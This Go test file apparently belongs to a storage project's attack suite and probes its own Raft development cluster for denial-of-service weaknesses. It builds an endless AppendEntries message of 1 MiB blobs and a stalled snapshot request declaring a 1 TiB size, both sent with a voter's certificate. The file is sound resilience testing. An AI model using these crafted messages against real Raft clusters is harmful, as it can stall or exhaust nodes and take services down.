//go:build attack

package attack_test

import (
	"context"
	"encoding/binary"
	"errors"
	"fmt"
	"io"
	"net"
	"os"
	"time"

	"github.com/hashicorp/go-msgpack/v2/codec"
	"github.com/hashicorp/raft"

	"github.com/lockstep-storage/lockstep/scripts/internal/devcluster"
)

// asVoter returns a speaker with a voter's certificate, in the voter's own name, and the
// other nodes. An attacker with a voter's key can also read its data directory.
func (d *deployment) asVoter(ctx context.Context) (speaker, []devcluster.Node, error) {
	voters := d.cluster.Nodes
	s := speaker{ctx: ctx, deployment: d.id, node: voters[0].Name}
	var err error
	if s.cert, err = d.certificate(ctx, s.node); err != nil {
		return s, nil, err
	}
	s.directory, err = nextStart(voters[0])
	return s, voters[1:], err
}

// endlessMessages sends log entries without an end, for as long as a node accepts them.
func endlessMessages(ctx context.Context, d *deployment) (out outcome, err error) {
	const tooMuch = 512 << 20 // bytes
	s, others, err := d.asVoter(ctx)
	if err != nil {
		return out, err
	}
	for _, to := range others {
		conn, err := s.Dial(raft.ServerAddress(port(to, raftPort)), speakTimeout)
		if err != nil {
			return out, err
		}
		out.tries++
		sent, err := pour(conn, tooMuch)
		_ = conn.Close()
		out.refused = fmt.Sprintf("after %d MiB: %v", sent>>20, err)
		if sent >= tooMuch {
			out.fault = fmt.Sprintf("%s took %d MiB of one message", to.Name, sent>>20)
			return out, nil
		}
	}
	return out, nil
}

// pour writes an AppendEntries message with endless entries.
func pour(conn net.Conn, most int) (sent int, err error) {
	if err := conn.SetDeadline(time.Now().Add(time.Minute)); err != nil {
		return 0, err
	}
	head := append([]byte{rpcAppendEntries, 0x81, 0xa7}, "Entries"...) // a map with one key
	head = append(head, 0xdd)                                          // an array
	head = binary.BigEndian.AppendUint32(head, 1<<30)
	entry := append([]byte{0x81, 0xa4, 'D', 'a', 't', 'a', 0xc6, 0, 0x10, 0, 0}, make([]byte, 1<<20)...) // a map with a blob
	for _, err = conn.Write(head); err == nil && sent < most; {
		var n int
		n, err = conn.Write(entry)
		sent += n
	}
	return sent, err
}

// The first byte of Raft messages.
const (
	rpcAppendEntries   = 0
	rpcInstallSnapshot = 2
)

// stalledSnapshots sends the header of a snapshot from an old term, then nothing. Raft
// reads a snapshot to its end and does nothing else meanwhile.
func stalledSnapshots(ctx context.Context, d *deployment) (outcome, error) {
	s, others, err := d.asVoter(ctx)
	if err != nil {
		return outcome{}, err
	}
	status, err := d.api.Status(ctx)
	if err != nil {
		return outcome{}, err
	}
	config := raft.EncodeConfiguration(raft.Configuration{Servers: []raft.Server{{ID: stranger, Address: "127.0.0.1:9"}}})
	i := 0
	return d.hold(ctx, 16, func(context.Context, devcluster.Node) (io.Closer, error) {
		i++
		conn, err := s.Dial(raft.ServerAddress(port(others[i%len(others)], raftPort)), speakTimeout)
		if err != nil {
			return nil, err
		}
		if _, err = conn.Write([]byte{rpcInstallSnapshot}); err == nil {
			err = codec.NewEncoder(conn, &codec.MsgpackHandle{}).Encode(&raft.InstallSnapshotRequest{
				ProtocolVersion: raft.ProtocolVersionMax, ID: []byte(s.node), Addr: []byte("127.0.0.1:9"),
				SnapshotVersion: 1, Term: status.Term - 1, LastLogIndex: 5, LastLogTerm: 1,
				Configuration: config, ConfigurationIndex: 1, Size: 1 << 40,
			})
		}
		if err = errors.Join(err, conn.SetReadDeadline(time.Now().Add(time.Second))); err == nil {
			if _, err = conn.Read(make([]byte, 1)); err == nil {
				err = errors.New("the node has answered")
			}
		}
		if errors.Is(err, os.ErrDeadlineExceeded) { // the node waits for the rest, so the connection counts as held
			return conn, nil
		}
		return nil, errors.Join(err, conn.Close())
	})
}
